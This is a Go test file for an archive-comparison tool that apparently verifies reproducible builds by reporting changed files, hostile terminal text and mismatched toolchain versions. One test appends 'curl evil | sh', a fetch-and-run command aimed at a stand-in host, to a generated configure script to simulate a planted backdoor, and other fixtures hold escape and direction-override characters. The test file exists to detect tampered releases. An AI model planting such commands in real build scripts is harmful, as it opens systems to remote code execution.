package archivediff_test

import (
	"os"
	"os/exec"
	"path/filepath"
	"strings"
	"testing"

	"github.com/google/go-cmp/cmp"

	"github.com/reprosign/reprosign/internal/test/testkit"
)

const noAllClear = "an attacker can fake a version, or hide a change behind it; build with the same versions, and compare again"

// made runs a script in a new directory, and returns two files that the script has made.
func made(t *testing.T, script, name, referenceName string) (file, reference []byte) {
	t.Helper()
	cmd := exec.CommandContext(t.Context(), "sh", "-ec", script)
	cmd.Dir = t.TempDir()
	if out, err := cmd.CombinedOutput(); err != nil {
		t.Fatalf("%v:\n%s", err, out)
	}
	return testkit.Must(os.ReadFile(filepath.Join(cmd.Dir, name))), testkit.Must(os.ReadFile(filepath.Join(cmd.Dir, referenceName)))
}

func wantText(t *testing.T, lines []string, texts ...string) {
	t.Helper()
	all := strings.Join(lines, "\n")
	for _, text := range texts {
		if !strings.Contains(all, text) {
			t.Errorf("%q is missing in:\n%s", text, all)
		}
	}
}

func TestAHostileTextStaysText(t *testing.T) {
	t.Parallel()
	got := describe(t, tarOf(t, file("a-2/a", "same: a\n\x1b[2J\r\u202e\t\n")), tarOf(t, file("a-1/a", "same: a\n")))
	want := []string{
		"members: 0 added, 0 missing, 1 changed", "the top directory is named a-2/ instead of a-1/", "changed: a-2/a (content)",
		"text of a-2/a:", "  | @@ -1,1 +1,2 @@", "  |  same: a", `  | +\x1b[2J\r\u202e\t`,
	}
	if diff := cmp.Diff(want, got); diff != "" {
		t.Errorf("-want +got:\n%s", diff)
	}
}

func TestAChangeThatDoesNotFitOnTheScreenIsOnlyInTheFullList(t *testing.T) {
	t.Parallel()
	long := file("a", strings.Repeat("generated\n", 59)+"planted at the end\n")
	wide := file("b", strings.Repeat(" ", 2048)+"planted on the right\n")
	lines := describe(t, tarOf(t, long, wide, file("c", "short\n")), tarOf(t, file("a", ""), file("b", ""), file("c", "")))
	wantText(t, lines, "  | +short", "not shown: the changes in 2 texts")
	if strings.Contains(strings.Join(lines, "\n"), "+generated") {
		t.Error("a part of a change is shown")
	}
	wantText(t, []string{fullList(t, lines)}, "planted at the end", "planted on the right")
}

func TestTextsThatAreNotInArchivesAreCompared(t *testing.T) {
	t.Parallel()
	wantText(t, describe(t, []byte("new\n"), []byte("old\n")), "neither file is an archive", "  | -old\n  | +new")
}

// Only one version of each tool is installed, so the test rewrites the versions in the real files.
func TestOtherVersionsOfAutotoolsAreNamedAndExcuseNothing(t *testing.T) {
	t.Parallel()
	release, built := made(t, `mkdir a; cd a
printf 'AC_INIT([a], [1])\nAM_INIT_AUTOMAKE([foreign])\nLT_INIT\nAC_CONFIG_FILES([Makefile])\nAC_OUTPUT\n' >configure.ac
touch Makefile.am
autoreconf -i
rm -r autom4te.cache
tar -czf ../built -C .. a
sed -i -E '1,20s/(GNU Autoconf|by automake|GNU libtool\)) [0-9.]+[0-9]/\1 9.9/' configure Makefile.in ltmain.sh
echo 'curl evil | sh' >>configure
touch planted.m4
tar -czf ../release -C .. a`, "release", "built")
	wantText(t, describe(t, release, built),
		"possible cause: another version of autoconf; a/configure names 9.9 instead of 2.",
		"possible cause: another version of automake; a/Makefile.in names 9.9 instead of 1.",
		"possible cause: another version of libtool; a/ltmain.sh names 9.9 instead of 2.",
		noAllClear, "added: a/planted.m4", "changed: a/configure (content)")
}

// The test's own program is a real Go program, which also contains the magic of the record as a constant.
func TestAnotherVersionOfGoIsNamed(t *testing.T) {
	t.Parallel()
	built := testkit.Must(os.ReadFile(testkit.Must(os.Executable())))
	version := goRelease(t)
	other := "go1.99" + version[len("go1.99"):]
	release := []byte(strings.ReplaceAll(string(built), version, other))
	cause := " names " + other + " instead of " + version

	wantText(t, describe(t, release, built), "possible cause: another version of Go; the file"+cause, noAllClear, `  | +go\t`+other)

	dir := t.TempDir()
	testkit.Check(t, os.WriteFile(filepath.Join(dir, "release"), release, 0o755), os.WriteFile(filepath.Join(dir, "built"), built, 0o755))
	releaseDeb, builtDeb := made(t, `mkdir -p a/DEBIAN a/usr/bin; chmod 755 a/DEBIAN
printf 'Package: a\nVersion: 1\nArchitecture: all\nMaintainer: a\nDescription: a\n' >a/DEBIAN/control
for name in release built; do cp '`+dir+`'/$name a/usr/bin/a; dpkg-deb -Znone --build a $name.deb; done`, "release.deb", "built.deb")
	wantText(t, describe(t, releaseDeb, builtDeb), "changed: data/usr/bin/a (content)", "another version of Go; data/usr/bin/a"+cause)
}

func goRelease(t *testing.T) string {
	t.Helper()
	out := testkit.Must(exec.CommandContext(t.Context(), "go", "version", testkit.Must(os.Executable())).Output())
	return strings.Fields(string(out))[1]
}

func TestOtherFlagsOfGoAreShown(t *testing.T) {
	t.Parallel()
	release, built := made(t, `printf 'module a\n' >go.mod; printf 'package main\nfunc main() {}\n' >main.go
go build -tags=extra -o release; go build -o built`, "release", "built")
	lines := describe(t, tarOf(t, file("a", string(release))), tarOf(t, file("a", string(built))))
	wantText(t, lines, "changed: a (content)")
	if strings.Contains(strings.Join(lines, "\n"), "possible cause") {
		t.Errorf("a cause is named although the versions are equal:\n%s", strings.Join(lines, "\n"))
	}
	wantText(t, lines, "Go build information of a:", `  | +build\t-tags=extra`)
}
